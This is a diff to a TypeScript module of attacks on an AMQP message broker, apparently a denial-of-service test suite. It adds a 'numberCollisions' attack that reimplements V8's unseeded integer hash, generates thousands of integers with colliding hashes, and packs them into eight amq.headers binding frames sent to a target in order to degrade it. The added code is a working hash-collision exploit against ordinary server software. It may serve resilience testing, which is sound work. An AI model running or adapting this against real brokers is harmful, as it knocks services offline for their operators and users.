@@ -71,6 +71,30 @@ export const hashCollisions: Attack = async (target) => {
   return `${keys.length} binding keys with the same FNV hash`
 }
 
+/** Thomas Wang's hash, which V8 uses without a seed for the small integers in a Map. */
+function integerHash(value: number): number {
+  let hash = ~value + (value << 15)
+  hash = Math.imul(hash ^ (hash >>> 12), 5)
+  hash = Math.imul(hash ^ (hash >>> 4), 2057)
+  return hash ^ (hash >>> 16)
+}
+
+export const numberCollisions: Attack = async (target) => {
+  let value = 0
+  const nextValue = (): number => {
+    do value++
+    while ((integerHash(value) & 0x7fff) !== 0)
+    return value
+  }
+  const bindings = times(8, () => {
+    const fields = Object.keys(numbered(8000, 1)).map((key) => [key, nextValue()])
+    const frame = bind('amq.headers', '', { 'x-match': 'any', ...Object.fromEntries(fields) })
+    return Buffer.from(frame.toString('latin1').replaceAll(/k\w{3}I/g, 'sameI'), 'latin1')
+  })
+  await sendAsUser(target, [declare('q'), ...bindings])
+  return '8 bindings that each repeat a header with 8000 integers of the same hash'
+}
+
 export const costlyFilters: Attack = async (target) => {
   const message = publish('', 's', { s: 'a'.repeat(2000) })
   await sendAsUser(target, [...declarations, ...times(1000, () => message)])
